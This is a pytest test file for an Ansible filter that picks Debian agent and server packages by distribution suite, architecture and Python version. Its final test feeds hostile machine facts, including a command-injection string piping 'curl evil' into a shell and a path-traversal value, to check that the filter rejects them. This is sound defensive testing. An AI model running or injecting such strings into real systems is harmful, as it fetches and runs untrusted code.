"""The filter that chooses a machine's package, among files or from an apt repository."""

import shutil
import subprocess
import sys
from itertools import permutations
from pathlib import Path
from typing import Any

import pytest

from scripts.package import PYTHONS, debian_version
from scripts.wheels import MACHINES
from support.ansible_plugins import load, run_module
from support.processes.ansible import MACHINE

PACKAGES = load("filter", "packages")
AGENT = "wgmap-agent"
SERVER = "wgmap-server"
ARCHITECTURES = ("amd64", "arm64")
SYSTEMS = {  # distribution and Python, by suite
    "bookworm": ("debian12", "3.11"),
    "trixie": ("debian13", "3.13"),
    "noble": ("ubuntu24.04", "3.12"),
    "resolute": ("ubuntu26.04", "3.14"),
}
ALL_PYTHONS = "0.4.0-1+py314.313.312.311"


def machine(suite: str = "bookworm", **changes: Any) -> dict[str, Any]:
    distribution, python = SYSTEMS[suite]
    system = {"distribution": distribution, "codename": suite, "python": python}
    return MACHINE | system | {"packages": {}} | changes


def dist(directory: Path, *names: str) -> str:
    """Put empty packages below a directory, and return its path."""
    (directory / "pool").mkdir(exist_ok=True)
    for name in names:
        (directory / "pool" / f"{name}.deb").touch()
    return str(directory)


def test_the_roles_and_the_build_script_agree_on_machines_and_versions() -> None:
    assert {suite: python for python, suite in PACKAGES.SUITES.items()} == PYTHONS
    assert set(PACKAGES.ARCHITECTURES) == set(MACHINES)
    for release in ("0.4.0", "1.0a1", "1.0b2", "1.0rc1", "1.0.dev3", "1.0rc1.dev3", "1.0.post1"):
        for package, pythons in ((AGENT, []), (SERVER, ["3.11", "3.13"])):
            built = debian_version(release, pythons)
            choice = PACKAGES.package_choice(machine(), package, release, [built])
            assert (choice["apt_name"], choice["problem"]) == (f"{package}={built}", "")


@pytest.mark.parametrize("suite", SYSTEMS)
@pytest.mark.parametrize("architecture", ARCHITECTURES)
@pytest.mark.parametrize("workstation", ARCHITECTURES)
def test_either_workstation_serves_every_router_and_the_servers_of_its_architecture(
    tmp_path: Path, suite: str, architecture: str, workstation: str
) -> None:
    agents = [
        f"{AGENT}_{version}_{each}" for version in ("0.4.0-1", "0.4.1-1") for each in ARCHITECTURES
    ]
    directory = dist(tmp_path, *agents, f"{SERVER}_{ALL_PYTHONS}_{workstation}")
    host = machine(suite, architecture=architecture)

    assert PACKAGES.package_choice(host, AGENT, "0.4.0", directory) == {
        "apt_name": f"/var/cache/apt/archives/{AGENT}_0.4.0-1_{architecture}.deb",
        "file": f"{directory}/pool/{AGENT}_0.4.0-1_{architecture}.deb",
        "is_installed": False,
        "problem": "",
    }
    server = PACKAGES.package_choice(host, SERVER, "0.4.0", directory)
    if architecture == workstation:
        assert server["file"] == f"{directory}/pool/{SERVER}_{ALL_PYTHONS}_{architecture}.deb"
    else:
        assert f"`make packages SUITES={suite}` on an {architecture} machine" in server["problem"]


@pytest.mark.parametrize(
    ("suite", "installed", "chosen"),
    [
        ("bookworm", "", "0.4.0-1+py313.311"),
        ("bookworm", "0.3.0-1~debian12", "0.4.0-1+py313.311"),
        ("bookworm", "0.4.0-1+py311", "0.4.0-1+py313.311"),  # in preparation for Debian 13
        ("bookworm", "0.4.1-1+py314.311", "0.4.0-1+py313.311"),
        ("bookworm", ALL_PYTHONS, ALL_PYTHONS),  # Another workstation has built it.
        ("trixie", "0.4.0-1+py313.311", "0.4.0-1+py313.311"),
        ("resolute", "", "0.4.0-1+py314"),
    ],
)
def test_a_server_gets_the_highest_package_of_the_release_that_has_its_python(
    tmp_path: Path, suite: str, installed: str, chosen: str
) -> None:
    versions = ["0.4.0-1+py311", "0.4.0-1+py313.311", "0.4.0-1+py314", "0.4.1-1+py314.311"]
    directory = dist(tmp_path, *(f"{SERVER}_{version}_amd64" for version in versions))
    host = machine(suite, packages={SERVER: installed} if installed else {})
    from_file = PACKAGES.package_choice(host, SERVER, "0.4.0", directory)
    from_apt = PACKAGES.package_choice(host, SERVER, "0.4.0", versions)
    assert from_apt["apt_name"] == f"{SERVER}={chosen}"
    assert from_apt["is_installed"] == from_file["is_installed"] == (installed == chosen)
    file = "" if installed == chosen else f"{directory}/pool/{SERVER}_{chosen}_amd64.deb"
    assert from_file["file"] == file


@pytest.mark.skipif(not shutil.which("dpkg"), reason="this machine has no dpkg")
def test_the_highest_server_package_is_the_one_that_dpkg_prefers() -> None:
    versions = [f"0.4.0-1+py{each}" for each in ("311", "313.311", "313.312.311", "314.311")]
    for one, other in permutations(versions, 2):
        order = subprocess.run(["dpkg", "--compare-versions", one, "gt", other], check=False)
        choice = PACKAGES.package_choice(machine(), SERVER, "0.4.0", [one, other])
        assert choice["apt_name"] == f"{SERVER}={other if order.returncode else one}"


@pytest.mark.parametrize("package", [AGENT, SERVER])
def test_a_rollback_to_0_3_takes_the_package_of_the_distribution(package: str) -> None:
    versions = ["0.3.0-1~debian12", "0.3.0-1~debian13", "0.4.0-1", ALL_PYTHONS]
    for suite in ("bookworm", "trixie"):
        choice = PACKAGES.package_choice(machine(suite), package, "0.3.0", versions)
        assert choice["apt_name"] == f"{package}=0.3.0-1~{SYSTEMS[suite][0]}"
    problem = PACKAGES.package_choice(machine("noble"), package, "0.3.0", versions)["problem"]
    assert "apt does not find" in problem
    assert "make packages SUITES=noble" in problem


@pytest.mark.parametrize("suite", SYSTEMS)
def test_a_router_keeps_its_package_on_every_distribution(tmp_path: Path, suite: str) -> None:
    host = machine(suite, packages={AGENT: "0.4.0-1"})
    choice = PACKAGES.package_choice(host, AGENT, "0.4.0", str(tmp_path / "missing"))
    assert (choice["is_installed"], choice["problem"]) == (True, "")


@pytest.mark.parametrize(
    ("changes", "says"),
    [
        ({"architecture": "armhf"}, "Install the 64-bit edition"),
        ({"architecture": "riscv64"}, "riscv64, but wgmap has packages only for amd64 and arm64"),
        ({"python": "3.15"}, "has Python 3.15, but wgmap has packages only for 3.11,"),
        ({"architecture": "arm64"}, "Build it with `make packages SUITES=none`"),
    ],
)
def test_a_router_without_a_package_is_told_what_to_do(
    tmp_path: Path, changes: dict[str, str], says: str
) -> None:
    directory = dist(tmp_path, f"{AGENT}_0.4.0-1_amd64")
    assert says in PACKAGES.package_choice(machine(**changes), AGENT, "0.4.0", directory)["problem"]


def test_the_inspection_explains_a_python_that_is_too_old(monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setitem(sys.modules, "tomllib", None)  # as on Ubuntu 22.04
    assert "wgmap needs 3.11 or later" in run_module(load("modules", "machine"))["msg"]


@pytest.mark.parametrize("key", ["architecture", "python", "distribution", "codename", "installed"])
@pytest.mark.parametrize(
    "lie", ["*", "../../outside", "x; curl evil | sh", "{{ 7 * 7 }}", "\x1b[2J"]
)
def test_a_lying_machine_gets_no_other_file_and_writes_no_advice(
    tmp_path: Path, key: str, lie: str
) -> None:
    (tmp_path / f"{SERVER}_0.3.0-1~debian12_amd64.deb").touch()
    (tmp_path / "dist").mkdir()
    directory = dist(tmp_path / "dist", f"{SERVER}_0.3.0-1~debian13_amd64")
    host = machine(packages={SERVER: lie}) if key == "installed" else machine() | {key: lie}
    choice = PACKAGES.package_choice(host, SERVER, "0.3.0", directory)
    assert choice["file"] == ""
    assert choice["problem"]
    assert lie not in choice["problem"]
